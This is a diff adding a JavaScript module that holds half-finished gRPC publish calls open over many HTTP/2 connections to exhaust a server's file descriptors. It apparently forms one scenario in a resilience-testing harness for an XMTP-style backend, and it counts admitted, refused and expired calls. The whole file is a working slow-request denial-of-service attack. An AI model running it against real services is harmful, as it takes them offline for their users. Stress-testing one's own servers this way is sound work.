@@ -1,0 +1,40 @@
+// Starts publishes over HTTP/2 and never finishes them, to use up the runtime's file descriptors.
+
+import { once } from "node:events";
+import http2 from "node:http2";
+import { frame } from "../raw.mjs";
+
+export const title = "10,240 half-sent calls";
+
+const CONNECTIONS = 40;
+const CALLS_PER_CONNECTION = 256;
+const HEAD = { ":method": "POST", ":path": "/xmtp.backend.v1.PublishService/Publish", "content-type": "application/grpc" };
+const DEADLINE_EXCEEDED = "4";
+const HALF = frame(Buffer.alloc(100)).subarray(0, 50);
+
+/** `admitted` counts the calls that are still open, and `expired` those that timed out. */
+export async function attack({ url, address, signal, counts = {} }) {
+  Object.assign(counts, { admitted: 0, refused: 0, expired: 0 });
+  const sessions = [];
+  while (sessions.length < CONNECTIONS && !signal.aborted) {
+    const session = http2.connect(url, { localAddress: address }).on("error", () => {});
+    sessions.push(session);
+    await once(session, "remoteSettings");
+    for (let call = 0; call < CALLS_PER_CONNECTION; call += 1) {
+      counts.admitted += 1;
+      let outcome = "refused";
+      const stream = session.request(HEAD).on("error", () => {}).on("close", () => {
+        if (signal.aborted) return;
+        counts.admitted -= 1;
+        counts[outcome] += 1;
+      });
+      stream.on("response", (head) => {
+        if (head["grpc-status"] === DEADLINE_EXCEEDED) outcome = "expired";
+      });
+      stream.resume().write(HALF);
+    }
+  }
+  if (!signal.aborted) await once(signal, "abort");
+  for (const session of sessions) session.destroy();
+  return counts;
+}
